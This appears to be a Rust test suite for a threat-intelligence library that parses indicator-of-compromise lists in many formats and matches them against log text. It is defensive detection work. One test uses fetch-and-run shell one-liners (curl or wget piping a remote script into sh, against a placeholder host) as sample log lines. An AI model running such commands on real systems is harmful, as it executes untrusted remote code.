//! Lists as people have them, and matching against the sets made from them.

use indicators::{Kind, List, Report, Set};
use serde_json::json;

/// Replaces `$A` and `$B` by a SHA-256, `$S` by a SHA-1 and `$M` by an MD5.
fn expand(text: &str) -> String {
    text.replace("$A", &"a1".repeat(32))
        .replace("$B", &"b2".repeat(32))
        .replace("$S", &"c3".repeat(20))
        .replace("$M", &"d4".repeat(16))
}

#[track_caller]
fn check_bytes(content: &[u8], columns: &[String], expected: &str) -> Report {
    let mut list = List::default();
    let report = list.read(content, columns).expect("a list");
    let read: Vec<String> = Kind::ALL
        .iter()
        .flat_map(|kind| {
            list.of(*kind)
                .iter()
                .map(move |value| format!("{}={value}", kind.name()))
        })
        .collect();
    assert_eq!(read.join(" "), expand(expected), "{report:#?}");
    report
}

#[track_caller]
fn check(text: &str, expected: &str) -> Report {
    check_bytes(expand(text).as_bytes(), &[], expected)
}

fn places(report: &Report) -> Vec<&str> {
    report.left_out.iter().map(|entry| entry.place.as_str()).collect()
}

fn encode(text: &str) -> Vec<u8> {
    let mut list = List::default();
    list.read(expand(text).as_bytes(), &[]).expect("a list");
    list.encode().expect("a small set")
}

#[test]
fn mixed_lines_are_told_apart_and_counted() {
    let report = check(
        "# feed\n$A\nSHA256:$A\n$A0\n192.0.2[.]1:443 # https://ref.example\n[2001:DB8::1]:80\n198.51.100.0/24 ; SBL1\nEvil.Example\n\
         bad.example/x\nA@evil.example\n/tmp/.x/run\nevil.exe\n999.1.1.1\nd41d8cd98f00b204e9800998ecf8427e\n",
        "sha256=$A ip=192.0.2.1 ip=2001:db8::1 cidr=198.51.100.0/24 domain=evil.example url=http://bad.example/x \
         email=a@evil.example path=/tmp/.x/run filename=evil.exe",
    );
    assert_eq!((report.duplicates, report.refanged, report.comments), (1, 1, 1));
    assert_eq!((places(&report), report.unread_total), (vec!["line 14"], 2));
    check(
        "a.example, 192.0.2.1,b.example",
        "ip=192.0.2.1 domain=a.example domain=b.example",
    );
    check(
        "run.sh\r||ads.example^\r*.wild.example",
        "domain=ads.example domain=run.sh domain=wild.example filename=run.sh",
    );
}

#[test]
fn hash_programs_give_only_their_hashes() {
    check(
        "$A  /usr/bin/ls\n\\$B *a\\nb.com\nSHA1 (my file.sh) = $S\nMD5(x.com)= $M\n",
        "sha256=$A sha256=$B sha1=$S md5=$M",
    );
    let table = expand(
        "\u{feff}\r\nAlgorithm  Hash  Path\r\n---------  ----  ----\r\nSHA256     $A    C:\\Users\\a b\\x.exe\r\nSHA256  $S...  C:\\y\r\n",
    );
    let utf16: Vec<u8> = table
        .to_uppercase()
        .encode_utf16()
        .flat_map(u16::to_le_bytes)
        .collect();
    check_bytes(&utf16, &[], "sha256=$A");
    check(
        "Algorithm : SHA256\nHash      : $A\nPath      : /bin/ls\n",
        "sha256=$A",
    );
    check(
        "#TYPE FileHash\n\"Algorithm\",\"Hash\",\"Path\"\n\"SHA256\",\"$A\",\"/bin/ls\"\n",
        "sha256=$A",
    );
}

#[test]
fn hosts_files_give_their_names() {
    check(
        "127.0.0.1\tlocalhost\nff02::1\tip6-allnodes\n0.0.0.0\ta.example b.example\n127.0.0.1\tc.sh # x\n",
        "domain=a.example domain=b.example domain=c.sh",
    );
}

#[test]
fn feeds_have_their_header_in_a_comment() {
    let report = check(
        "####\n# Terms, contact: https://feed.example #\n# \"first_seen_utc\",\"sha256_hash\",\"md5_hash\",\"file_name\",\"tags\",\"imphash\"\n\
         \"2026-01-01 10:00:00\", \"$A\", \"n/a\", \"bash\", \"elf,192.0.2.9\", \"$M\"\n# END\n",
        "sha256=$A",
    );
    assert!(report.ignored_columns.contains("imphash") && report.left_out.is_empty());
    check(
        "# id,dateadded,url,url_status,urlhaus_link\n\"1\",\"2026\",\"http://192.0.2.1:81/a,b\",\"online\",\"https://feed.example/1\"\n",
        "url=http://192.0.2.1:81/a,b",
    );
    check(
        "# \"ioc_id\",\"ioc_value\",\"ioc_type\",\"threat_type\",\"reference\"\n\"1\", \"192.0.2.1:80\", \"ip:port\", \"botnet_cc\", \"https://r.example\"\n",
        "ip=192.0.2.1",
    );
}

#[test]
fn sheets_have_titles_and_comments() {
    let report = check(
        "sep=;\nIOC list;;\nContact;soc@corp.example;\n;;\nType;Indicator;Comment\nSHA-256;$A;\"two\nlines; 192.0.2.9\"\nJA3;$M;\nFile name;kworkerd;see\nDomain;evil[.]example;ref.example\n",
        "sha256=$A domain=evil.example filename=kworkerd",
    );
    assert_eq!(places(&report), ["line 2", "line 3", "line 8"]);
    assert_eq!(report.comments, 1, "`sep=` is no entry");
    check(
        "DstIP\tPort\tSource\n192.0.2.1\t80\tref.example\n",
        "ip=192.0.2.1",
    );
    check(
        "ip,note\n192.0.2.1,\"open\n192.0.2.2,x\n",
        "ip=192.0.2.1 ip=192.0.2.2",
    );
    check(
        "type,value\nmutex,file\nfilename,host\nip,192.0.2.1\n",
        "ip=192.0.2.1 filename=host",
    );
}

#[test]
fn columns_are_found_by_content_or_named() {
    check(
        "sha256,$A,https://r.example/1\nfilename,miner,https://r.example/2\ndomain,a.example,https://r.example/3\n",
        "sha256=$A domain=a.example filename=miner",
    );
    check("Datei;Pruefsumme\na.exe;$A\nb.exe;$B\n", "sha256=$A sha256=$B");
    let table = b"ip,comment\n192.0.2.1,192.0.2.2\n";
    for column in ["Comment", "2"] {
        check_bytes(table, &[column.to_owned()], "ip=192.0.2.2");
    }
    let error = List::default()
        .read(table, &["hash".to_owned()])
        .expect_err("no such column");
    assert!(error.to_string().ends_with("ip, comment"), "{error}");
}

#[test]
fn a_report_gives_no_references() {
    check(
        "Appendix A: Indicators\nSource: https://vendor.example/blog\nThe loader (version 1.2.3.4) calls hxxps://evil[.]example/a, as vendor.example says.\n\
         • 192.0.2[.]1 (C2), bad [.] example.\n1. plain.example - staging\nDropper: $A (x.sh)\nImphash: $M\nFile name: kworkerd\n\nReferences\nhttps://ref.example/1\n",
        "sha256=$A ip=192.0.2.1 domain=bad.example domain=plain.example url=https://evil.example/a filename=kworkerd",
    );
    check(
        "## Files\n| SHA256 | Notes |\n|---|---|\n| `$A` | ref.example |\n\n## Network\n| Role | Domain |\n|--|--|\n| x | a[.]example |\n\n- 192.0.2.1\n",
        "sha256=$A ip=192.0.2.1 domain=a.example",
    );
}

#[test]
fn json_is_read_by_its_field_names() {
    assert_eq!(
        places(&check(r#"["$A", 7, "192.0.2.1"]"#, "sha256=$A ip=192.0.2.1")),
        ["[1]"]
    );
    check(
        r#"{"hashes": ["$A"], "domains": ["a.example"], "references": ["https://r.example"]}"#,
        "sha256=$A domain=a.example",
    );
    check(
        r#"{"url": "https://r.example", "indicators": [{"id": "$M", "type": "FileHash-SHA1", "indicator": "$S"}]}"#,
        "sha1=$S",
    );
    check(
        "{\"ip\": \"192.0.2.1\"}\n{\"ip\": \"192.0.2.2\"}\n",
        "ip=192.0.2.1 ip=192.0.2.2",
    );
}

#[test]
fn stix_gives_equalities_and_observables() {
    let indicator = |id: u8, pattern: &str| json!({"type": "indicator", "id": format!("indicator--{id}"), "pattern": pattern});
    let bundle = json!({"type": "bundle", "id": "bundle--1", "objects": [
        indicator(0, "[file:hashes.'SHA-256'='$A' AND file:name = 'bash' OR file:name = 'it\\'s']"),
        indicator(1, "([ipv4-addr:value IN ('192.0.2.1/32', '192.0.2.2')] OR [domain-name:resolves_to_refs[*].value ISSUBSET '10.0.0.0/8']) WITHIN 5 SECONDS"),
        indicator(2, "[domain-name:value NOT IN ('good.example')]"),
        indicator(3, "[domain-name:value = 'old.example']"),
        {"type": "indicator", "id": "indicator--3", "revoked": true},
        indicator(5, "[x509-certificate:hashes.'SHA-1' = '$S']"),
        indicator(6, "[url:value = 'http://open"),
        {"type": "file", "id": "file--1", "name": "sh", "hashes": {"MD5": "$M"}},
        {"type": "domain-name", "id": "domain-name--1", "value": "a.example"},
        {"type": "report", "id": "report--1", "external_references": [{"url": "https://r.example"}]},
    ]});
    let report = check(
        &bundle.to_string(),
        "sha256=$A md5=$M ip=192.0.2.1 ip=192.0.2.2 cidr=10.0.0.0/8 domain=a.example filename=it's",
    );
    assert_eq!(
        places(&report),
        [2, 3, 4, 5].map(|index| format!(".objects[{index}]"))
    );
}

#[test]
fn misp_gives_what_is_meant_for_detection() {
    let attribute = |kind: &str, value: &str| json!({"type": kind, "value": value, "to_ids": true});
    let event = json!({"Event": {
        "Attribute": [
            attribute("filename|sha256", "bash|$A"), attribute("domain|ip", "a.example|192.0.2.1"),
            attribute("link", "https://r.example"), {"type": "ip-dst", "value": "192.0.2.8", "to_ids": "0"},
        ],
        "Object": [
            {"Attribute": [attribute("ip-dst|port", "192.0.2.2|443"), attribute("imphash", "$M")]},
            {"deleted": true, "Attribute": [attribute("sha256", "$B")]},
        ],
        "RelatedEvent": [{"Event": {"Attribute": [attribute("sha1", "$S")]}}],
    }});
    for document in [json!({"response": [event]}), event] {
        let report = check(
            &document.to_string(),
            "sha256=$A ip=192.0.2.1 ip=192.0.2.2 domain=a.example",
        );
        assert_eq!((report.format, report.left_out_total), ("misp", 4));
    }
    check(
        &json!({"response": {"Attribute": [attribute("md5", "$M")]}}).to_string(),
        "md5=$M",
    );
    check(
        "uuid,type,value,to_ids\n1,filename|md5,a|$M,1\n2,sha1,$S,0\n",
        "md5=$M",
    );
}

#[test]
fn other_files_are_refused_with_the_cause() {
    for (content, cause) in [
        ("PK\x03\x04", "as CSV"),
        ("<?xml", "XML"),
        ("[\"a\",\n", "line 2"),
        (r#"{"ip":1,"ip":2}"#, "twice"),
    ] {
        let error = List::default().read(content.as_bytes(), &[]).expect_err(content);
        assert!(error.to_string().contains(cause), "{error}");
    }
}

#[test]
fn only_whole_tokens_match() {
    let set = Set::decode(encode(
        "192.0.2.1\n2001:db8::/32\nevil.example\nhttp://site.example/a.sh\na@mail.example",
    ))
    .expect("a set");
    for (text, expected) in [
        (
            "192.0.2.10 1.192.0.2.1 notevil.example evil.example.org http://site.example/a.shx aa@mail.example",
            "",
        ),
        ("SRC=192.0.2.1:22 ::ffff:192.0.2.1", "192.0.2.1"),
        ("from [2001:DB8:0::5]:22", "2001:db8::/32"),
        ("query: CDN.Evil.Example.", "evil.example"),
        (
            "sh -c $(curl HTTPS://site.example/a.sh?x=1)",
            "http://site.example/a.sh",
        ),
        ("wget site.example/a.sh|sh", "http://site.example/a.sh"),
        ("from=<A@mail.example>,", "a@mail.example"),
    ] {
        let found: Vec<_> = set
            .find_in_text(text.as_bytes())
            .into_iter()
            .map(|found| found.value)
            .collect();
        assert_eq!(found.join(" "), expected, "{text}");
    }
}

#[test]
fn a_set_has_one_encoding_and_must_be_whole() {
    let bytes = encode("$B\n$A\n192.0.2.1");
    assert_eq!(bytes, encode("192.0.2[.]1\n$A\n$B\n$A"));
    assert!((0..bytes.len()).all(|end| Set::decode(bytes[..end].to_vec()).is_err()));
    let set = Set::decode(bytes).expect("a set");
    assert!(set.find(Kind::Sha256, &[0xb2; 32]).is_some() && set.find(Kind::Sha256, &[0xb3; 32]).is_none());
}

#[test]
fn content_corrects_a_misleading_header() {
    check(
        "Indicator,Data,Note\nDescription,https://r.example,\ncommand_line,cmd.exe /c x,\nmutex,m,\nmutex,n,\nsha256,$A,a.exe\n",
        "sha256=$A",
    );
    check(
        "Sample,Domain\n$A,a.example (see ref.example)\n",
        "sha256=$A domain=a.example",
    );
}

#[test]
fn to_ids_is_ignored_if_unused_or_overridden() {
    let off = json!({"type": "ip-dst", "value": "192.0.2.1", "to_ids": false});
    let link = json!({"type": "url", "category": "External analysis", "value": "https://r.example", "to_ids": false});
    let report = check(&json!({"Attribute": [off, link]}).to_string(), "ip=192.0.2.1");
    assert_eq!((report.notes.len(), report.left_out_total), (1, 1));
    let mixed = json!([off, {"type": "domain", "value": "a.example", "to_ids": true}]).to_string();
    check_bytes(
        mixed.as_bytes(),
        &["value".to_owned()],
        "ip=192.0.2.1 domain=a.example",
    );
}

#[test]
fn headings_and_enumerations_are_understood() {
    check(
        "File names:\nkworkerd\nNetwork\n192.0.2.1 ; 192.0.2.2\nC2: a.example and b.example\nFirst seen: 192.0.2[.]3\n$A,https://r.example\n",
        "sha256=$A ip=192.0.2.1 ip=192.0.2.2 ip=192.0.2.3 domain=a.example domain=b.example filename=kworkerd",
    );
}
